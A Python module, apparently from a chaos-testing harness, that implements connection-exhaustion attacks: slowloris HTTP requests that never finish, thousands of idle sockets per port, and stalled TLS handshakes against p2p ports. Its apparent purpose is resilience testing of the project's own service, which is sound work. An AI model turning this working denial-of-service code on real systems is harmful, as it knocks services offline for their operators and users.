"""Connections that occupy resources but do nothing: unfinished requests, idle sockets, stalled TLS handshakes."""

import asyncio
from functools import partial

from laboratory.chaos.attacks.target import AttackTarget, ListenAddress, UseConnection

SLOW = 300  # number of unfinished HTTP requests to keep open per port
IDLE = 1_500  # idle connections to each port
STALLED = 300  # number of stalled TLS handshakes to keep open per p2p port
BYTE_EVERY_S = 0.5
_HEAD = (
    b"POST /api/votes/submit HTTP/1.1\r\nhost: localhost\r\ncontent-type: application/json\r\ncontent-length: 1000\r\n"
)
_CLIENT_HELLO = bytes.fromhex("16030100fe010000fa0303")  # the start of a 254-byte TLS record (RFC 8446, 5.1)


async def _occupy(target: AttackTarget, addresses: tuple[ListenAddress, ...], count: int, use: UseConnection) -> None:
    """Keep `count` connections open to each of `addresses` until cancelled. Closed connections are replaced."""

    async def count_and_use(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        target.sent["connections"] += 1
        await use(reader, writer)

    async with asyncio.TaskGroup() as tasks:
        for _ in range(count):
            for address in addresses:
                tasks.create_task(target.keep_connected(address, count_and_use))
            await asyncio.sleep(0)  # lets the first tasks connect while others are created


async def _drip(head: bytes, rest: bytes, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
    """Send `head` at once. Then send `rest` every BYTE_EVERY_S seconds until the server closes the connection."""
    writer.write(head)
    while not reader.at_eof():
        await writer.drain()
        await asyncio.sleep(BYTE_EVERY_S)
        writer.write(rest)


async def send_half_requests(target: AttackTarget) -> None:
    """Send HTTP requests that never end: half of them stop in the header, the others in the body (slowloris)."""
    await asyncio.gather(
        _occupy(target, target.http_addresses, SLOW // 2, partial(_drip, _HEAD, b"x")),
        _occupy(target, target.http_addresses, SLOW // 2, partial(_drip, _HEAD + b"\r\n{", b" ")),
    )


async def _read_to_end(reader: asyncio.StreamReader, _writer: asyncio.StreamWriter) -> None:
    await reader.read()


async def open_sockets(target: AttackTarget) -> None:
    """Open thousands of connections to every port, and send nothing."""
    await _occupy(target, (*target.http_addresses, *target.peers), IDLE, _read_to_end)


async def stall_handshakes(target: AttackTarget) -> None:
    """Send only the first bytes of a TLS handshake to the p2p ports."""
    await _occupy(target, target.peers, STALLED, partial(_drip, _CLIENT_HELLO, b""))
